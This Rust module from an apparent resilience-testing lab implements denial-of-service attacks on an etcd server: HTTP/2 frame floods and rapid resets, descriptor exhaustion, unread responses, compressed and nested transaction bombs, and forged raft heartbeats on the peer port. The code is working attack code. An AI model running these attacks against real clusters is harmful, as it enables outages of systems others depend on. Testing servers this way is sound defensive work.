//! What the attacker does, one attack at a time.

use std::io::Write as _;
use std::net::SocketAddr;
use std::time::Duration;

use anyhow::{Context as _, Result, bail, ensure};
use bytes::Bytes;
use lab::frames::{
    CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, PRIORITY, RST_STREAM, SETTINGS,
    UNKNOWN, WINDOW_UPDATE, call, frame, message, opening,
};
use lab::grpc;
use prost::Message as _;
use proto::etcdserverpb::{
    RangeRequest, ResponseHeader, StatusResponse, WatchCreateRequest, WatchRequest, watch_request,
};
use proto::raftpb;
use tokio::task::JoinSet;

use super::clients::{PUT, RANGE, TXN, WATCH, fill, put};
use super::hostile::{Call, Connection, PAUSE, Raw, flood, hold_calls};
use super::v2;

/// One way to misbehave.
#[derive(Debug)]
pub(super) struct Attack {
    pub(super) name: &'static str,
    way: Way,
    /// Members of the cluster that is attacked.
    pub(super) members: usize,
    /// The arguments of `ulimit` for its members.
    pub(super) limit: Option<&'static str>,
}

impl Attack {
    /// Returns whether it needs the v2 API.
    pub(super) fn is_on_v2(&self) -> bool {
        matches!(self.way, Way::V2(_))
    }
}

#[derive(Clone, Copy, Debug, PartialEq, Eq)]
enum Way {
    ForgedTerm,
    IdleConnections,
    UnfinishedMessages,
    CanceledCalls,
    LargeAnswersUnread,
    SmallAnswersUnread,
    CompressedTxns,
    JsonTxns,
    Hashes,
    NestedTxns,
    /// Frames of this kind.
    Flood(u8),
    RapidResets,
    V2(v2::Way),
}

const fn attack(name: &'static str, way: Way) -> Attack {
    Attack { name, way, members: 1, limit: None }
}

/// The member has 1 GiB of memory.
const fn on_v2(name: &'static str, way: v2::Way) -> Attack {
    Attack { limit: Some("-d 1048576"), ..attack(name, Way::V2(way)) }
}

pub(super) const ATTACKS: &[Attack] = &[
    Attack { members: 3, ..attack("forged term at the peer port", Way::ForgedTerm) },
    Attack {
        limit: Some("-n 400"),
        ..attack("idle connections up to the descriptor limit", Way::IdleConnections)
    },
    attack("messages that are never finished", Way::UnfinishedMessages),
    attack("a busy client that cancels 30 calls at once", Way::CanceledCalls),
    attack("large answers that are never read", Way::LargeAnswersUnread),
    attack("small answers that are never read", Way::SmallAnswersUnread),
    attack("compressed transactions of a million operations", Way::CompressedTxns),
    attack("JSON transactions of 600,000 operations", Way::JsonTxns),
    attack("hashes without pause", Way::Hashes),
    attack("transactions nested 500 levels deep", Way::NestedTxns),
    attack("header blocks without end", Way::Flood(CONTINUATION)),
    attack("PING flood", Way::Flood(PING)),
    attack("SETTINGS flood", Way::Flood(SETTINGS)),
    attack("empty DATA flood", Way::Flood(DATA)),
    attack("WINDOW_UPDATE flood", Way::Flood(WINDOW_UPDATE)),
    attack("PRIORITY flood", Way::Flood(PRIORITY)),
    attack("flood of unknown frames", Way::Flood(UNKNOWN)),
    attack("rapid resets", Way::RapidResets),
    on_v2("v2: lists that are never read", v2::Way::ListsUnread),
    on_v2("v2: values that are never read", v2::Way::ValuesUnread),
    on_v2("v2: events that are never read", v2::Way::EventsUnread),
    on_v2("v2: lists of users that are never read", v2::Way::UserLists),
    on_v2("v2: bodies that are too long", v2::Way::LargeBodies),
    on_v2("v2: rewrites of one node", v2::Way::Rewrites),
    on_v2("v2: abandoned writes with a TTL", v2::Way::AbandonedWrites),
];

/// Bytes of an answer that an attacker takes who reads in order.
const WINDOW: u32 = 1 << 20;
/// Keys that the attacker reads, and their sizes.
const LARGE: (&str, usize) = ("abuse/large", 1 << 20);
const MIDDLE: (&str, usize) = ("abuse/middle", 20 << 10);
const SMALL: (&str, usize) = ("abuse/small", 16_000);
/// Keys that a hash has to go through, of 5 KB each.
const HASHED_KEYS: usize = 8000;
/// Frames in one write of a flood.
const BLOCK_FRAMES: usize = 500;
/// Clients of an attack that one connection would not carry.
const CONNECTIONS: u32 = 8;
/// Time between two compressed transactions of one connection: 5 KB a second together.
const TXN_INTERVAL: Duration = Duration::from_secs(3);

struct Target {
    client: SocketAddr,
    peer: SocketAddr,
}

/// Writes what the attack reads.
pub(super) async fn prepare(attack: &Attack, port: u16) -> Result<()> {
    let connection = grpc::Connection::open(port).await?;
    match attack.way {
        Way::V2(way) => v2::prepare(way, ([127, 0, 0, 1], port).into()).await,
        Way::Hashes => fill(&connection, "hashed/", HASHED_KEYS, 5000).await,
        Way::LargeAnswersUnread | Way::SmallAnswersUnread => {
            for (key, bytes) in [LARGE, MIDDLE, SMALL] {
                put(&connection, key, bytes).await?;
            }
            Ok(())
        }
        _ => Ok(()),
    }
}

/// Carries out the attack that the arguments name for as long as they say. Being refused is not an error: the
/// server should refuse attackers.
pub(super) async fn carry_out(arguments: &[String]) -> Result<()> {
    let [name, client, peer, seconds] = arguments else {
        bail!("an attack, two addresses, a time")
    };
    let attack = ATTACKS.iter().find(|attack| attack.name == name).context("an unknown attack")?;
    let target = Target { client: client.parse()?, peer: peer.parse()? };
    let time = Duration::from_secs_f64(seconds.parse()?);
    let ended = tokio::time::timeout(time, misbehave(attack.way, &target)).await;
    match (attack.way, ended) {
        (Way::CanceledCalls, Ok(result)) => result,
        _ => Ok(()),
    }
}

async fn misbehave(way: Way, target: &Target) -> Result<()> {
    let client = target.client;
    match way {
        Way::V2(way) => v2::misbehave(way, client).await,
        Way::ForgedTerm => forge_terms(target).await,
        Way::IdleConnections => idle(client).await,
        Way::UnfinishedMessages => {
            // The frame of a message of 1.5 MB, of which the last bytes never come.
            let mut part = message(&vec![b'x'; 1_500_000]);
            part.truncate(1_450_000);
            let body = Bytes::from(part);
            let call = |_| Call { path: PUT, body: body.clone(), is_gzip: false, is_whole: false };
            hold_calls(client, WINDOW, 129, call).await
        }
        Way::CanceledCalls => cancel_calls(client).await,
        Way::LargeAnswersUnread => {
            hold_calls(client, 0, 289, |n| get(if n < 268 { LARGE.0 } else { MIDDLE.0 })).await
        }
        Way::SmallAnswersUnread => hold_calls(client, 0, 15_000, |_| get(SMALL.0)).await,
        Way::CompressedTxns => compressed_txns(client).await,
        Way::JsonTxns => json_txns(client).await,
        Way::Hashes => call_on(client, "/etcdserverpb.Maintenance/HashKV", Vec::new()).await,
        Way::NestedTxns => call_on(client, TXN, nested_txn(500)).await,
        Way::Flood(kind) => {
            let (first, repeated) = frames_of(kind);
            let block = repeated.repeat(BLOCK_FRAMES);
            flood(client, &first, |_| block.clone()).await
        }
        Way::RapidResets => {
            flood(client, &opening(), |block| {
                let first = block * 64;
                (first..first + 64)
                    .flat_map(|number| canceled(1 + 2 * number, WATCH, &[]))
                    .collect()
            })
            .await
        }
    }
}

fn get(key: &str) -> Call {
    let request = RangeRequest { key: key.to_owned().into(), ..RangeRequest::default() };
    let body = message(&request.encode_to_vec()).into();
    Call { path: RANGE, body, is_gzip: false, is_whole: true }
}

/// Posts heartbeats of a far future term, from members that do not exist, to one that does.
async fn forge_terms(target: &Target) -> Result<()> {
    let connection = grpc::Connection::open(target.client.port()).await?;
    let status = connection.call("/etcdserverpb.Maintenance/Status", &[], None).await?;
    let status = status.messages.into_iter().next().context("no status")?;
    let header = StatusResponse::decode(status)?.header.context("no header")?;
    let ResponseHeader { cluster_id, member_id, .. } = header;
    for from in 1.. {
        let heartbeat = raftpb::Message {
            r#type: raftpb::MessageType::MsgHeartbeat.into(),
            to: member_id,
            from,
            term: 1 << 62,
            ..raftpb::Message::default()
        };
        let body = heartbeat.encode_to_vec();
        let mut post = format!(
            "POST /raft HTTP/1.1\r\nHost: a\r\nX-Server-From: {from:x}\r\nX-Server-Version: 3.7.1\r\n\
             X-Min-Cluster-Version: 3.0.0\r\nX-Etcd-Cluster-ID: {cluster_id:x}\r\nX-Raft-To: {member_id:x}\r\n\
             Content-Type: application/protobuf\r\nContent-Length: {}\r\n\r\n",
            body.len()
        )
        .into_bytes();
        post.extend(body);
        let _answered = Raw::open(target.peer, &post).await?;
        tokio::time::sleep(PAUSE * 10).await;
    }
    Ok(())
}

/// Opens connections that say nothing, or only that they speak HTTP/2.
async fn idle(client: SocketAddr) -> Result<()> {
    const CONNECTIONS_MAX: usize = 1000;
    let limits = rustix::process::getrlimit(rustix::process::Resource::Nofile);
    let raised = rustix::process::Rlimit { current: limits.maximum, maximum: limits.maximum };
    rustix::process::setrlimit(rustix::process::Resource::Nofile, raised)?;
    let mut held = Vec::new();
    loop {
        held.retain(|raw: &Raw| !raw.has_ended());
        if held.len() < CONNECTIONS_MAX {
            let first = if held.len() % 2 == 0 { opening() } else { Vec::new() };
            // A server at its limit does not accept, or closes at once.
            let opened = tokio::time::timeout(PAUSE, Raw::open(client, &first)).await;
            held.extend(opened.ok().and_then(Result::ok));
        }
        if held.len() >= CONNECTIONS_MAX / 2 {
            tokio::time::sleep(Duration::from_millis(2)).await;
        }
    }
}

/// An ordinary client with a watch that gives up 30 gets at once, as it does when their deadline passes. It must keep its
/// connection.
async fn cancel_calls(client: SocketAddr) -> Result<()> {
    let create = WatchCreateRequest { key: "k".into(), ..WatchCreateRequest::default() };
    let union = Some(watch_request::RequestUnion::CreateRequest(create));
    let create = WatchRequest { request_union: union }.encode_to_vec();
    let mut first = opening();
    first.extend(frame(HEADERS, END_HEADERS, 1, &call(WATCH)));
    first.extend(frame(DATA, 0, 1, &message(&create)));
    let mut raw = Raw::open(client, &first).await?;
    let get = get("small").body;
    for round in 1.. {
        let streams = (0..30).map(|number| round * 60 + 1 + 2 * number);
        let calls: Vec<u8> = streams.flat_map(|stream| canceled(stream, RANGE, &get)).collect();
        let sent = raw.send(&calls).await;
        tokio::time::sleep(PAUSE * 25).await;
        ensure!(sent.is_ok() && !raw.has_ended(), "the connection was closed with its watch");
    }
    Ok(())
}

/// A call that is reset as soon as it is made.
fn canceled(stream: u32, path: &str, body: &[u8]) -> Vec<u8> {
    const CANCEL: u32 = 8;
    let mut bytes = frame(HEADERS, END_HEADERS, stream, &call(path));
    if !body.is_empty() {
        bytes.extend(frame(DATA, END_STREAM, stream, body));
    }
    bytes.extend(frame(RST_STREAM, 0, stream, &CANCEL.to_be_bytes()));
    bytes
}

/// Transactions of a million empty operations: 2 MB, of which 2 KB travel.
async fn compressed_txns(client: SocketAddr) -> Result<()> {
    let mut encoder = flate2::write::GzEncoder::new(Vec::new(), flate2::Compression::best());
    encoder.write_all(&[0x12_u8, 0].repeat(1_000_000))?;
    let mut body = message(&encoder.finish()?);
    body[0] = 1;
    let body = Bytes::from(body);
    side_by_side(|number| {
        let body = body.clone();
        async move {
            let mut connection = Connection::open(client, WINDOW).await?;
            tokio::time::sleep(TXN_INTERVAL / CONNECTIONS * number).await;
            loop {
                let call = Call { path: TXN, body: body.clone(), is_gzip: true, is_whole: true };
                // Its answer is a refusal.
                drop(connection.begin(call).await?.0.await);
                tokio::time::sleep(TXN_INTERVAL).await;
            }
        }
    })
    .await
}

/// The same through the gateway, without compression.
async fn json_txns(client: SocketAddr) -> Result<()> {
    let body = format!("{{\"success\":[{}{{}}]}}", "{},".repeat(600_000));
    let request = format!(
        "POST /v3/kv/txn HTTP/1.1\r\nHost: a\r\nContent-Length: {}\r\nConnection: close\r\n\r\n{body}",
        body.len()
    );
    let request = Bytes::from(request);
    side_by_side(|number| {
        let request = request.clone();
        async move {
            tokio::time::sleep(TXN_INTERVAL / CONNECTIONS * number).await;
            loop {
                let raw = Raw::open(client, &request).await;
                tokio::time::sleep(TXN_INTERVAL).await;
                drop(raw);
            }
        }
    })
    .await
}

/// Makes one call after the other, on several connections.
async fn call_on(client: SocketAddr, path: &'static str, request: Vec<u8>) -> Result<()> {
    side_by_side(|_| {
        let request = request.clone();
        async move {
            let connection = grpc::Connection::open(client.port()).await?;
            loop {
                connection.call(path, &request, None).await?;
            }
        }
    })
    .await
}

/// Runs one task for each connection until the first one fails.
async fn side_by_side<F: Future<Output = Result<()>> + 'static>(
    task: impl Fn(u32) -> F,
) -> Result<()> {
    let mut tasks = JoinSet::new();
    for number in 0..CONNECTIONS {
        tasks.spawn_local(task(number));
    }
    while let Some(ended) = tasks.join_next().await {
        ended??;
    }
    Ok(())
}

/// Encodes a transaction within a transaction within … `levels` times.
fn nested_txn(levels: usize) -> Vec<u8> {
    const SUCCESS: u8 = 0x12;
    const REQUEST_TXN: u8 = 0x22;
    let mut txn = Vec::new();
    for _ in 0..levels {
        for tag in [REQUEST_TXN, SUCCESS] {
            let mut outer = vec![tag];
            prost::encoding::encode_varint(txn.len() as u64, &mut outer);
            outer.append(&mut txn);
            txn = outer;
        }
    }
    txn
}

/// How a connection begins on which frames of `kind` follow, and such a frame.
fn frames_of(kind: u8) -> (Vec<u8>, Vec<u8>) {
    let mut first = opening();
    // Header blocks without end have no frame that says so.
    let flags = if kind == CONTINUATION { 0 } else { END_HEADERS };
    first.extend(frame(HEADERS, flags, 1, &call(WATCH)));
    let (stream, payload) = match kind {
        CONTINUATION => (1, vec![b'a'; 1000]),
        PING => (0, vec![0; 8]),
        SETTINGS => (0, vec![0, 4, 0, 0, 0xff, 0xff]),
        WINDOW_UPDATE => (0, vec![0, 0, 0, 1]),
        PRIORITY => (1, vec![0, 0, 0, 3, 7]),
        UNKNOWN => (1, vec![1; 100]),
        _ => (1, Vec::new()),
    };
    (first, frame(kind, 0, stream, &payload))
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn a_nested_transaction_has_its_levels() {
        let mut txn = proto::etcdserverpb::TxnRequest::decode(&*nested_txn(3)).unwrap();
        for _ in 0..3 {
            let op = txn.success.pop().expect("one more level").request;
            let Some(proto::etcdserverpb::request_op::Request::RequestTxn(inner)) = op else {
                panic!("{op:?}")
            };
            txn = inner;
        }
        assert_eq!(txn, proto::etcdserverpb::TxnRequest::default());
    }

    #[test]
    fn attacks_have_names_of_their_own() {
        let names: std::collections::BTreeSet<_> = ATTACKS.iter().map(|one| one.name).collect();
        assert_eq!(names.len(), ATTACKS.len());
    }
}
